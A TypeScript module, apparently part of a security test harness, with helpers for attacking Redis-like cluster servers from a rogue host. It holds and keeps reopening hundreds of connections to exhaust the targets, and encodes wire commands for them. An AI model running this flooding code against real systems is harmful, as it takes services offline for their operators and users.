import { createConnection, type Socket } from 'node:net'
import { setTimeout as pause } from 'node:timers/promises'

/** Whom an attack is against, from which address, and for how long. */
export interface Target {
  /** The servers, the master first. */
  readonly servers: readonly string[]
  /** The host names of agents that are known there. */
  readonly agents: readonly string[]
  /** The rogue host's own address. */
  readonly from: string
  readonly ms: number
}

/** What an attacker opens in one go, and between two goes, in milliseconds: what a plain host can do. */
const AT_ONCE = 500
const AGAIN_MS = 20

/** A command as it goes over the wire. */
export function command(...words: readonly string[]): string {
  return `*${words.length}\r\n${words.map((word) => `$${Buffer.byteLength(word)}\r\n${word}\r\n`).join('')}`
}

/** The sockets of one attack. Whatever ends one of them is what the attack is for, and no error. */
export class Sockets {
  private readonly all = new Set<Socket>()
  private readonly ready = new Set<Socket>()
  private readonly target: Target
  private readonly end: number
  /** How many were opened, and how many of those the other side has ended. */
  opened = 0
  ended = 0

  constructor(target: Target) {
    this.target = target
    this.end = performance.now() + target.ms
  }

  get over(): boolean {
    return performance.now() >= this.end
  }

  /** @param read whether what is answered is read, and thrown away */
  open(host: string, port: number, read: boolean, onReady: (socket: Socket) => void): void {
    const socket = createConnection({ host, port, localAddress: this.target.from })
    this.opened += 1
    this.all.add(socket)
    if (read) socket.resume()
    else socket.pause()
    socket.on('error', () => {})
    socket.once('close', () => {
      this.ready.delete(socket)
      if (this.all.delete(socket)) this.ended += 1
    })
    socket.once('connect', () => {
      onReady(socket)
      this.ready.add(socket)
    })
  }

  /** Holds so many connections to each of these until the time is over: one that is ended is reopened. */
  async hold(
    places: readonly { readonly host: string; readonly port: number }[],
    count: number,
    read: boolean,
    onReady: (socket: Socket) => void = () => {},
  ): Promise<void> {
    while (!this.over) {
      let room = AT_ONCE
      const wanted = count * places.length
      while (room > 0 && this.all.size < wanted) {
        const { host, port } = places[this.opened % places.length]!
        this.open(host, port, read, onReady)
        room -= 1
      }
      await pause(AGAIN_MS)
    }
  }

  /** Those that are open, and on which the first was said. */
  get held(): Iterable<Socket> {
    return this.ready
  }

  close(): void {
    const all = [...this.all]
    this.all.clear()
    this.ready.clear()
    for (const socket of all) socket.destroy()
  }
}
